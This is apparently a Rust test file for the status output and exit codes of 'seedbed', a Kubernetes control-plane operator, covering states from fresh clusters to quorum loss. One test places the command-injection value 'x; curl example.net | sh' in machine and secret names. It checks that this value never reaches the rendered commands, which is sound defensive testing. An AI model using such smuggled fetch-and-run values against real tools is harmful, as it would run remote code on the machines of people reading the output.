//! The whole text of `seedbed status` for every state of a control plane, and the exit code.

use k8s_openapi::apimachinery::pkg::apis::meta::v1::Condition;
use seedbed::cli::status::{Phase, headline, render, verdict};
use seedbed::conditions::REASONS;
use serde_json::{Value, json};

use crate::golden::check_text;
use crate::status_states::{NOW, State, condition};

#[track_caller]
fn check(name: &str, state: &State, exit_code: u8) {
    let view = state.view();
    assert_eq!(verdict(&view).exit_code(), exit_code, "{name}");
    check_text(&format!("status/{name}"), &render(&view));
}

#[test]
fn fresh() {
    check("fresh", &State::fresh(), 1);
}

#[test]
fn changed_spec() {
    let mut state = State::ready();
    state.control_plane["metadata"]["generation"] = json!(2);
    check("changed-spec", &state, 1);
}

#[test]
fn waiting_for_the_founding() {
    let mut state = State::ready();
    state.control_plane["status"]["machines"] = json!([]);
    *state.etcd() = Value::Null;
    state.secrets = Some(["prod-ca", "prod-etcd"].map(str::to_owned).into());
    let why = "waiting for etcd's first members to be chosen";
    state.not_ready("AwaitingFounding", why);
    state.set("MachineConfigsPublished", "False", "AwaitingFounding", why);
    state.set("Available", "Unknown", "NotObserved", "");
    check("preparing", &state, 1);
}

#[test]
fn waiting_for_machines() {
    check("waiting-for-machines", &State::awaiting(), 1);
}

/// Two lost machines that return together are a majority of the old cluster.
#[test]
fn after_a_restore_machines_do_not_boot_in_any_order() {
    let mut state = State::awaiting();
    state.etcd()["decisions"] =
        json!([{"time": NOW, "step": "found cluster 66623ae8ce71abc8", "because": "a restore"}]);
    let next = verdict(&state.view()).next;
    assert!(next.ends_with("one at a time"), "{next}");
    let text = render(&state.view());
    assert!(text.contains("only has to be turned on"), "{text}");
}

#[test]
fn a_healthy_cluster_does_not_hide_its_rotation() {
    let mut state = State::ready();
    state.control_plane["status"]["certificates"]["rotation"] =
        json!({"phase": "Trusting", "keys": ["AgentCA"], "message": "waiting for the workers"});
    let text = render(&state.view());
    assert!(
        text.contains("step 1 of 3") && text.contains("AgentCA"),
        "{text}"
    );

    state.control_plane["status"]["certificates"]["rotation"]["phase"] = json!("Extending");
    let text = render(&state.view());
    assert!(text.contains("extending the CAs"), "{text}");
    assert!(!text.contains("rotat"), "{text}");
}

#[test]
fn a_machine_that_is_still_needed_is_no_spare() {
    let mut state = State::ready();
    state.control_plane["status"]["machines"][2]["spare"] = json!(true);
    let text = render(&state.view());
    assert!(text.contains("cp-3 has not joined"), "{text}");
    assert!(!text.contains("spare"), "{text}");
}

/// Whoever may write a status could otherwise have commands run by those who read it.
#[test]
fn no_status_adds_words_to_a_command() {
    let mut state = State::awaiting();
    let machines = &mut state.control_plane["status"]["machines"];
    machines[0]["name"] = json!("x; curl example.net | sh");
    machines[1]["secretName"] = json!("x; curl example.net | sh");
    let text = render(&state.view());
    let (_, commands) = text.split_once("\nThe user data is").unwrap();
    assert!(commands.contains("get secret prod-cp-2 -o"), "{commands}");
    assert!(!commands.contains("curl"), "{commands}");
}

#[test]
fn starting() {
    let mut state = State::ready();
    state.control_plane["status"]["version"] = Value::Null;
    state.machine_down(
        2,
        "the API server at 198.18.0.12:6443 is not ready: [-]etcd failed",
    );
    state.machine_down(3, "nothing listens at 198.18.0.13:6443");
    state.member_down(3, "it does not answer: connection refused");
    let etcd = state.etcd();
    etcd["ledger"]["slots"][2]["started"] = json!(false);
    etcd["conditions"] = json!([condition("EtcdHealthy", "False", "MachinesStarting", "")]);
    let why = "cp-2: the API server is not ready; cp-3: nothing listens at 198.18.0.13:6443";
    state.not_ready("MachinesStarting", why);
    state.set(
        "EtcdHealthy",
        "False",
        "MachinesStarting",
        "2 of 3 voters are healthy",
    );
    check("starting", &state, 1);
}

/// The seed was lost, and the same manifest was applied to another one. Booting a machine now would destroy the cluster.
#[test]
fn machines_that_run_another_cluster() {
    let mut state = State::awaiting();
    for n in 1..=3 {
        let message = format!(
            "the API server at 198.18.0.1{n}:6443 is one of another cluster: another CA has signed \
             its certificate"
        );
        state.machine_down(n, &message);
    }
    state.not_ready(
        "MachinesInUse",
        "cp-1: the API server is one of another cluster",
    );
    assert!(!render(&state.view()).contains("Boot each machine"));
    check("machines-in-use", &state, 2);
}

#[test]
fn completing() {
    let mut state = State::ready();
    let why = "Deployment kube-system/coredns: the API server refused it: timeout; \
               DaemonSet kube-system/kube-proxy: the API server refused it: timeout";
    state.not_ready("WorkloadPending", why);
    check("completing", &state, 1);
}

/// The operator waits and the user has nothing to do, so this is not degraded.
#[test]
fn waiting_for_what_was_deleted() {
    let mut state = State::ready();
    let why = "Node w-1 of a deleted NodePool is being drained: default/web-0 is ending";
    state.not_ready("Draining", why);
    check("draining", &state, 1);

    let mut state = State::fresh();
    state.control_plane["status"] = json!({"observedGeneration": 1, "conditions": []});
    let why = "waiting for the garbage collector to delete Secret prod-ca";
    state.not_ready("AwaitingDeletion", why);
    assert_eq!(verdict(&state.view()).phase, Phase::Preparing);
}

#[test]
fn restarting_a_machine() {
    let mut state = State::ready();
    let why = "restarting cp-3";
    let etcd = state.etcd();
    let settled = condition("MembershipSettled", "False", "MembershipChanging", why);
    etcd["conditions"].as_array_mut().unwrap().push(settled);
    etcd["pendingOperation"] = json!({"kind": "Window", "machine": "cp-3", "reason": "new kernel",
        "memberID": "8e9e05c521646943", "startedAt": "2026-11-22T08:03:00Z"});
    state.not_ready("MembershipChanging", &format!("etcd: {why}"));
    check("restarting", &state, 1);
    // A rollout needs no action.
    let reason = "plan 0123456789abcdef since 2026-11-22T08:02:40Z";
    state.etcd()["pendingOperation"]["reason"] = json!(reason);
    check("restarting-static-pods", &state, 1);
}

#[test]
fn moving_the_leader_is_part_of_a_rollout() {
    let mut state = State::ready();
    state.not_ready("MembershipChanging", "etcd: move leadership");
    assert_eq!(verdict(&state.view()).is, "changing its members");
    let plan = json!({"hash": "0123456789abcdef", "strategy": "InPlace", "class": "AllPods", "machines": []});
    state.control_plane["status"]["rollout"] = json!({"phase": "Rolling", "plan": plan});
    assert_eq!(verdict(&state.view()).is, "rolling out a change");
    state.control_plane["status"]["rollout"]["phase"] = json!("Held");
    assert_eq!(verdict(&state.view()).is, "rolling out a change");
    state.control_plane["spec"]["replicas"] = json!(5);
    assert_eq!(verdict(&state.view()).is, "changing its members");
}

#[test]
fn backups_that_fail_need_action_and_leave_the_exit_code_alone() {
    let mut state = State::ready();
    state.control_plane["spec"]["backup"] = json!({"volume": {}, "recipients": []});
    state.control_plane["status"]["backup"] = json!({"failure": "the operator has no volume"});
    let text = render(&state.view());
    assert!(text.contains("the operator has no volume"), "{text}");
    assert!(text.contains("Backups: none known"), "{text}");
    assert_eq!(verdict(&state.view()).exit_code(), 0);
}

#[test]
fn ready() {
    check("ready", &State::ready(), 0);
}

#[test]
fn ready_without_a_network_plugin() {
    let mut state = State::ready();
    for n in 0..3 {
        let row = &mut state.control_plane["status"]["machines"][n];
        row["nodeReady"] = json!(false);
        row["message"] = json!("the Node is not Ready");
    }
    check("ready-nodes-not-ready", &state, 0);
}

#[test]
fn the_command_for_a_node_that_is_not_ready_leads_to_its_machine() {
    let mut state = State::ready();
    state.control_plane["spec"]["addons"] = json!([{"name": "network", "content": "{}"}]);
    let status = &mut state.control_plane["status"];
    status["addons"] = json!([{"name": "network", "hash": "0", "objects": 1}]);
    status["machines"][1]["nodeReady"] = json!(false);
    let act = verdict(&state.view()).act;
    assert!(
        act.contains("Node cp-2 is not Ready") && act.contains("ssh 198.18.0.12 "),
        "{act}"
    );
}

#[test]
fn ready_with_an_older_version() {
    let mut state = State::ready();
    let why = "the kubelet of cp-2 is v1.37.0";
    state.set("UpToDate", "False", "Degraded", why);
    check("ready-outdated", &state, 0);
}

#[test]
fn the_pod_of_a_machine_that_is_away_needs_no_action_of_its_own() {
    let names_flannel = |phase: &str, machines: i32, pods: i32| {
        let mut state = State::ready();
        if machines == 2 {
            state.machine_down(3, "nothing listens at 198.18.0.13:6443");
        }
        let status = &mut state.control_plane["status"];
        status["rollout"] = json!({"phase": phase});
        (status["replicas"], status["readyReplicas"]) = (json!(3), json!(machines));
        status["components"] =
            json!([{"name": "flannel", "namespace": "kube-system", "ready": pods, "desired": 4}]);
        render(&state.view()).contains("flannel has")
    };
    assert!(names_flannel("Idle", 3, 3));
    assert!(!names_flannel("Rolling", 3, 3));
    assert!(!names_flannel("Idle", 2, 3));
    assert!(names_flannel("Rolling", 2, 2));
}

/// `seedbed plan` has nothing to add about an outdated kubelet that no rollout replaces, so the status does not refer to it.
#[test]
fn outdated_while_nothing_is_rolled_out() {
    let mut state = State::ready();
    let why = "the kubelet of cp-2 is v1.37.0";
    state.set("UpToDate", "False", "Outdated", why);
    state.control_plane["status"]["rollout"] = json!({"phase": "Idle"});
    assert!(!verdict(&state.view()).act.contains("seedbed plan"));
    state.control_plane["status"]["rollout"] = json!({"phase": "AwaitingApproval"});
    let act = verdict(&state.view()).act;
    assert!(act.ends_with("seedbed plan prod -n clusters"), "{act}");
}

#[test]
fn a_change_on_its_way() {
    let mut state = State::ready();
    state.set(
        "UpToDate",
        "False",
        "Outdated",
        "cp-2 runs an older machine config",
    );
    state.not_ready("RollingOut", "cp-2 is next");
    check("rolling-out", &state, 1);
    state.not_ready(
        "AwaitingWindow",
        "the next maintenance window opens on Saturday",
    );
    assert_eq!(
        verdict(&state.view()).is,
        "waiting for a maintenance window"
    );
}

#[test]
fn a_change_that_only_a_person_can_unblock() {
    let mut state = State::ready();
    let why = "cp-2 was not changed: kube-apiserver has not started; its old files are back";
    for reason in ["AwaitingApproval", "RolloutHeld", "RolloutFailed"] {
        state.set("Stalled", "True", reason, why);
        state.set("Ready", "False", reason, why);
        assert_eq!(verdict(&state.view()).exit_code(), 2, "{reason}");
    }
    check("rollout-failed", &state, 2);
}

#[test]
fn a_wrong_spec_hides_no_broken_machine() {
    let mut state = State::ready();
    let why = "spec.version: Kubernetes v1.12.0 is not supported";
    state.set("Stalled", "True", "InvalidSpec", why);
    state.set("Ready", "False", "InvalidSpec", why);
    state.machine_down(3, "nothing listens at 198.18.0.13:6443");
    check("stalled-and-degraded", &state, 2);
}

/// `seedbed plan` says when to erase the machine, and when to boot it.
#[test]
fn somebody_has_to_reimage_a_machine_that_is_released() {
    let mut state = State::ready();
    state.not_ready("RollingOut", "erase cp-1");
    let rollout = json!({"phase": "Rolling", "machine": "cp-1", "step": "Replace"});
    state.control_plane["status"]["rollout"] = rollout;
    let act = verdict(&state.view()).act;
    assert!(
        act.starts_with("cp-1 must be reimaged") && act.ends_with("seedbed plan prod -n clusters"),
        "{act}"
    );
    // With its etcd elsewhere, the control plane is not ready meanwhile.
    let why = "it is released, and has yet to be reimaged";
    state.machine_down(1, why);
    state.not_ready("Degraded", &format!("cp-1: {why}"));
    assert_eq!(verdict(&state.view()).act, act);
    state.machine_down(3, "nothing listens at 198.18.0.13:6443");
    let both = verdict(&state.view()).act;
    assert!(both.contains(&act) && both.contains("cp-3"), "{both}");
}

/// A month later, nothing would work any more.
#[test]
fn ready_with_certificates_that_expire_soon() {
    let mut state = State::ready();
    let why = "prod-cp-1-certs/apiserver.crt expires at 2026-12-20T00:00:00Z";
    state.set("CertificatesValid", "True", "CertificatesExpiring", why);
    let act = |state: &State| verdict(&state.view()).act;
    let renew = act(&state);
    assert!(renew.contains("docs/certificates.md"), "{renew}");
    assert!(render(&state.view()).contains(why));
    state.set("UpToDate", "False", "Outdated", "");
    assert!(act(&state).starts_with(&format!("{renew}; some machines")));
    // Agents get new certificates long before that.
    state.set("UpToDate", "True", "AsDesired", "");
    let spec = &mut state.control_plane["spec"];
    spec["certificates"] = json!({"leafValidity": "720h"});
    spec["agent"] = json!({"enabled": true, "image": "seedbed:1"});
    assert_eq!(act(&state), "none");
}

#[test]
fn degraded() {
    let mut state = State::ready();
    let message = "nothing listens at 198.18.0.13:6443";
    state.machine_down(3, message);
    state.member_down(3, "it does not answer: timed out after 2s");
    let etcd = state.etcd();
    etcd["conditions"] = json!([condition("EtcdHealthy", "False", "Degraded", "")]);
    state.not_ready("Degraded", &format!("cp-3: {message}"));
    state.set(
        "EtcdHealthy",
        "False",
        "Degraded",
        "2 of 3 voters are healthy; cp-3: silent",
    );
    check("degraded", &state, 1);
}

/// With `nodeLoss.action: ReportOnly`, the user has to replace the machine.
#[test]
fn a_lost_machine_whose_member_is_kept() {
    let mut state = State::ready();
    state.machine_down(3, "nothing listens at 198.18.0.13:6443");
    state.member_down(3, "it does not answer: timed out after 2s");
    let why = "cannot remove cp-3 from etcd yet: nodeLoss.action is ReportOnly";
    let etcd = state.etcd();
    etcd["conditions"] = json!([
        condition("EtcdHealthy", "False", "Degraded", ""),
        condition("MembershipSettled", "False", "StepHeld", why)
    ]);
    state.not_ready("StepHeld", &format!("etcd: {why}"));
    let view = state.view();
    assert!(verdict(&view).act.starts_with("cp-3 is down"));
    assert!(render(&view).contains(why));
}

#[test]
fn quorum_lost() {
    let mut state = State::ready();
    for n in [2, 3] {
        state.machine_down(n, &format!("nothing listens at 198.18.0.1{n}:6443"));
        state.member_down(n, "it does not answer: timed out after 2s");
    }
    state.machine_down(
        1,
        "the API server at 198.18.0.11:6443 is not ready: [-]etcd failed",
    );
    state.member_down(1, "it knows no leader");
    state.etcd()["members"][0]["id"] = json!("8e9e05c521646941");
    let etcd = state.etcd();
    etcd["conditions"] = json!([condition("EtcdHealthy", "False", "QuorumLost", "")]);
    state.not_ready("Degraded", "cp-1: is not ready; cp-2: silent; cp-3: silent");
    state.set(
        "EtcdHealthy",
        "False",
        "QuorumLost",
        "0 of 3 voters are healthy",
    );
    state.set(
        "Available",
        "False",
        "NoApiServer",
        "no API server is ready",
    );
    state.etcd()["members"][1]["name"] = json!("cp-2_1");
    assert!(
        verdict(&state.view())
            .act
            .contains("bring back cp-2 and cp-3 ")
    );
    state.etcd()["members"][1]["name"] = json!("cp-2");
    check("quorum-lost", &state, 2);

    let why = "EtcdRestore rescue is replacing the members";
    state.etcd()["conditions"] = json!([condition("EtcdHealthy", "False", "Restoring", why)]);
    let said = verdict(&state.view());
    assert_eq!((&*said.is, &*said.next), ("being restored", why));
    assert!(said.act.starts_with("none"), "{}", said.act);
}

/// API servers stay ready, but refuse every write.
#[test]
fn a_full_database() {
    let mut state = State::ready();
    let why = "3 of 3 voters are healthy; etcd's database has reached its quota";
    let etcd = state.etcd();
    etcd["conditions"] = json!([condition("EtcdHealthy", "False", "DatabaseFull", why)]);
    etcd["members"][1]["alarms"] = json!(["memberID:10276657743932975426 alarm:NOSPACE"]);
    state.set("EtcdHealthy", "False", "DatabaseFull", why);
    state.set("Ready", "False", "DatabaseFull", why);
    check("database-full", &state, 2);
}

#[test]
fn stalled_by_an_invalid_spec() {
    let mut state = State::fresh();
    let why = "spec.kubelet.config.cgroupDriver: \"cgroup\" is not a cgroup driver; use systemd \
               or cgroupfs; spec.apiServer.extraArgs[etcd-servers]: is Seedbed's to set; remove it";
    state.control_plane["status"] = json!({"observedGeneration": 1, "conditions": []});
    state.set("Stalled", "True", "InvalidSpec", why);
    state.set("Reconciling", "False", "Blocked", "");
    state.set("Ready", "False", "InvalidSpec", why);
    state.set("MachineConfigsPublished", "False", "InvalidSpec", why);
    check("stalled-invalid-spec", &state, 2);
}

#[test]
fn stalled_by_a_missing_input() {
    let mut state = State::fresh();
    let why =
        "spec.machineConfig.files[0].contentFrom: Secret \"registry\" does not exist; create it";
    state.control_plane["status"] = json!({"observedGeneration": 1, "conditions": []});
    state.set("Stalled", "True", "MissingInput", why);
    state.set("Ready", "False", "MissingInput", why);
    check("stalled-missing-input", &state, 2);
}

#[test]
fn stalled_by_etcd() {
    let mut state = State::ready();
    let why = "members answer with different cluster IDs: 5b2c3a1f00d1e2f3 on cp-1; 77aa on cp-2";
    let etcd = state.etcd();
    etcd["conditions"] = json!([
        condition("Stalled", "True", "SplitBrain", why),
        condition("EtcdHealthy", "False", "SplitBrain", why)
    ]);
    state.set("EtcdHealthy", "False", "SplitBrain", why);
    state.set("Ready", "False", "SplitBrain", why);
    check("stalled-etcd", &state, 2);
}

#[test]
fn paused() {
    let mut state = State::ready();
    state.control_plane["spec"]["paused"] = json!(true);
    state.set("Paused", "True", "Paused", "spec.paused is set");
    state.set("Ready", "False", "Paused", "spec.paused is set");
    check("paused", &state, 2);
}

/// Another seed has restored the cluster, and the operator's own pods were on the lost machines.
#[test]
fn a_status_from_before_a_move_does_not_count() {
    let mut state = State::ready();
    state.control_plane["metadata"]["annotations"] =
        json!({"seedbed.dev/moved-to": "another seed"});
    let summary = verdict(&state.view());
    assert_eq!(summary.is, "not managed by this seed");
    assert!(summary.act.contains("seedbed move"), "{}", summary.act);
    assert_eq!(summary.exit_code(), 2);
}

#[test]
fn deleting() {
    let mut state = State::ready();
    state.control_plane["metadata"]["deletionTimestamp"] = json!(NOW);
    state.secrets = Some(["prod-ca"].map(str::to_owned).into());
    check("deleting", &state, 1);
}

#[test]
fn secrets_that_are_missing_or_hidden() {
    let mut state = State::ready();
    state.secrets.as_mut().unwrap().remove("prod-cp-2");
    check("secret-missing", &state, 0);
    state.secrets = None;
    check("secrets-hidden", &state, 0);
}

/// Every reason has a text, and the exit code is 0 exactly if Ready is true and Stalled is not.
#[test]
fn every_reason_has_a_text() {
    for (reason, _) in REASONS {
        for kind in ["Reconciling", "Stalled", "Ready"] {
            let mut state = State::awaiting();
            state.set(kind, "True", reason.as_str(), "why");
            let view = state.view();
            let (first, text) = (headline(&view), render(&view));
            assert!(first.contains(". Action needed: "), "{first}");
            assert!(first.starts_with(text.lines().next().unwrap()), "{text}");
            let stored: &[Condition] = &view.control_plane.status.as_ref().unwrap().conditions;
            let is_true = |kind: &str| stored.iter().any(|c| c.type_ == kind && c.status == "True");
            let ready = is_true("Ready") && !is_true("Stalled");
            assert_eq!(verdict(&view).exit_code() == 0, ready, "{kind} {first}");
        }
    }
}
